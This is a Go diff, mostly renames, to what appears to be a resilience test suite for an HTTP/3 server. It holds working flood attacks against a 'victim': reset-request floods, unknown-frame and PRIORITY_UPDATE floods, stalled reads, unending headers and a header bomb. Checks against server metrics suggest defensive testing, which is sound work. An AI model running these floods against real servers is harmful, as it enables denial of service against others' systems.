@@ -34,12 +34,12 @@ func h3Get(target string, more ...string) []byte {
 
 // h3Integer appends an integer with a prefix of so many bits (RFC 7541 5.1).
 func h3Integer(b []byte, pattern byte, bits, n int) []byte {
-	most := 1<<bits - 1
-	if n < most {
+	limit := 1<<bits - 1
+	if n < limit {
 		return append(b, pattern|byte(n))
 	}
-	b = append(b, pattern|byte(most))
-	for n -= most; n >= 128; n >>= 7 {
+	b = append(b, pattern|byte(limit))
+	for n -= limit; n >= 128; n >>= 7 {
 		b = append(b, byte(n)|128)
 	}
 	return append(b, byte(n))
@@ -47,7 +47,7 @@ func h3Integer(b []byte, pattern byte, bits, n int) []byte {
 
 // h3Flooding makes an attack of a connection on which the same is done again and
 // again until it is cut. Control is its control stream.
-func h3Flooding(again func(ctx context.Context, c *quic.Conn, control *quic.SendStream) error) func(context.Context, *victim) {
+func h3Attack(repeat func(ctx context.Context, c *quic.Conn, control *quic.SendStream) error) func(context.Context, *victim) {
 	return func(ctx context.Context, v *victim) {
 		ctx, cancel := context.WithTimeout(ctx, 6*time.Second)
 		defer cancel()
@@ -67,7 +67,7 @@ func h3Flooding(again func(ctx context.Context, c *quic.Conn, control *quic.Send
 			return
 		}
 		for range 20_000 {
-			if c.Context().Err() != nil || ctx.Err() != nil || again(ctx, c, control) != nil {
+			if c.Context().Err() != nil || ctx.Err() != nil || repeat(ctx, c, control) != nil {
 				return
 			}
 		}
@@ -75,27 +75,27 @@ func h3Flooding(again func(ctx context.Context, c *quic.Conn, control *quic.Send
 }
 
 // h3Request opens a stream and sends on it.
-func h3Request(ctx context.Context, c *quic.Conn, what []byte) (*quic.Stream, error) {
+func h3Request(ctx context.Context, c *quic.Conn, data []byte) (*quic.Stream, error) {
 	s, err := c.OpenStreamSync(ctx)
 	if err != nil {
 		return nil, err
 	}
 	s.SetDeadline(time.Now().Add(6 * time.Second))
-	_, err = s.Write(what)
+	_, err = s.Write(data)
 	return s, err
 }
 
 func attacksHTTP3() []attack {
-	slow := h3Get(respond("delay", "1s", "body", "x", "header", "Cache-Control:no-store"))
+	slow := h3Get(respondTarget("delay", "1s", "body", "x", "header", "Cache-Control:no-store"))
 	bomb := h3Frame(h3Headers, append([]byte{0, 0}, bytes.Repeat([]byte{0xc0 | 1}, 30_000)...))
-	onControl := func(lot []byte) func(context.Context, *quic.Conn, *quic.SendStream) error {
+	onControl := func(frames []byte) func(context.Context, *quic.Conn, *quic.SendStream) error {
 		return func(_ context.Context, _ *quic.Conn, control *quic.SendStream) error {
-			_, err := control.Write(lot)
+			_, err := control.Write(frames)
 			return err
 		}
 	}
 	return []attack{
-		{"h3: requests that are reset", h3Flooding(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
+		{"h3: requests that are reset", h3Attack(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
 			s, err := h3Request(ctx, c, slow)
 			if err == nil {
 				s.CancelRead(h3Cancelled)
@@ -103,9 +103,9 @@ func attacksHTTP3() []attack {
 			}
 			return err
 		}), "flood", "h3"},
-		{"h3: unknown frames", h3Flooding(onControl(bytes.Repeat(h3Frame(0x21, []byte("grease")), 100))), "flood", "h3"},
-		{"h3: PRIORITY_UPDATE", h3Flooding(onControl(bytes.Repeat(h3Frame(h3Priority, []byte("\x00u=1")), 100))), "flood", "h3"},
-		{"h3: unknown streams", h3Flooding(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
+		{"h3: unknown frames", h3Attack(onControl(bytes.Repeat(h3Frame(0x21, []byte("grease")), 100))), "flood", "h3"},
+		{"h3: PRIORITY_UPDATE", h3Attack(onControl(bytes.Repeat(h3Frame(h3Priority, []byte("\x00u=1")), 100))), "flood", "h3"},
+		{"h3: unknown streams", h3Attack(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
 			s, err := c.OpenUniStreamSync(ctx)
 			if err == nil {
 				s.Write([]byte{0x21})
@@ -113,15 +113,15 @@ func attacksHTTP3() []attack {
 			}
 			return err
 		}), "", ""},
-		{"h3: responses that nobody reads", h3Flooding(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
+		{"h3: responses that nobody reads", h3Attack(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
 			_, err := h3Request(ctx, c, h3Get("/video/1MB.bin"))
 			return err
 		}), "edge_messages_stalled_total", ""},
-		{"h3: headers that never end", h3Flooding(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
+		{"h3: headers that never end", h3Attack(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
 			_, err := h3Request(ctx, c, slow[:len(slow)-1])
 			return err
 		}), "header_timeout", "h3"},
-		{"h3: header bombs", h3Flooding(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
+		{"h3: header bombs", h3Attack(func(ctx context.Context, c *quic.Conn, _ *quic.SendStream) error {
 			s, err := h3Request(ctx, c, bomb)
 			if err == nil {
 				s.Close()
